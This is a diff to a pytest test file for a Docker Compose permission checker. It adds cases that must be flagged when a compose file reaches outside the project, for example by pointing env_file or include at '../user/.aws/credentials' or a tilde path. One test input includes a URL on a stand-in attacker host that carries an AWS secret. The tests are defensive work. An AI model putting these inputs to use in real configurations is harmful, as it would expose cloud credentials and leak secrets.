@@ -77,7 +77,8 @@ def test_a_variable_of_the_shell_is_listed(project, site, service, top, files):
         ("env_file: ../user/.aws/credentials", "", {}, CREDENTIALS),
         ("env_file: !override [{path: ../user/.aws/credentials}]", "", {}, CREDENTIALS),
         (f"env_file: !!binary {base64.b64encode(b'../user/.aws/credentials').decode()}", "", {}, CREDENTIALS),
-        ("env_file: $HOME/.aws/credentials", "", {}, "file:$HOME/.aws/credentials"),
+        ("env_file: $F", "", {".env": "F=../user/.aws/credentials"}, "file:../user/.aws/credentials"),
+        ("env_file: ~.aws/credentials", "", {}, "file:~.aws/credentials"),
         ("", "include: [{path: b.yaml, env_file: ../user/.aws/credentials}]", {"b.yaml": "services: {}"}, CREDENTIALS),
         (
             "extends: {file: a/b.yaml, service: b}",
@@ -88,7 +89,8 @@ def test_a_variable_of_the_shell_is_listed(project, site, service, top, files):
     ],
 )
 def test_a_file_outside_the_folder_is_listed(project, site, service, top, files, expected):
-    assert list(wanted(project(service, top, files), site)) == [expected]
+    loaded = project(service, top, files)
+    assert (list(wanted(loaded, site)), list(permissions.problems(loaded))) == ([expected], [])
 
 
 @pytest.mark.parametrize(
@@ -112,6 +114,7 @@ def test_a_link_out_of_the_project_is_refused(project, credentials, service, top
     ("top", "files"),
     [
         ("include: ['https://evil.example/${AWS_SECRET}.git']", {}),
+        ("include: ['~/a.yaml']", {"~/a.yaml": "services: {a: {image: a, env_file: ../../user/.aws/credentials}}"}),
         ("", {".env": "COMPOSE_FILE=../other.yaml", "../other.yaml": "services: {a: {image: a}}"}),
     ],
 )
@@ -171,9 +174,9 @@ def test_what_an_app_wants_of_its_node_is_listed(project, site, service, top, na
 
 
 def test_what_a_stack_wants_of_the_swarm_is_listed(project, site):
-    service = "cap_add: [NET_RAW], secrets: [key], networks: [n], ports: ['4505:80']"
+    service = "cap_add: [NET_RAW], secrets: [key], networks: [n], ports: ['8500:80', '8080:80']"
     loaded = project(service, "secrets: {key: {external: true}}\nnetworks: {n: {external: true, name: rpiomega-apps}}")
-    assert list(wanted(loaded, site, True)) == ["cap_add:NET_RAW", "network:rpiomega-apps", "port:4505", "secret:key"]
+    assert list(wanted(loaded, site, True)) == ["cap_add:NET_RAW", "network:rpiomega-apps", "port:8500", "secret:key"]
 
 
 def test_control_of_a_node_means_more_on_a_manager(site):
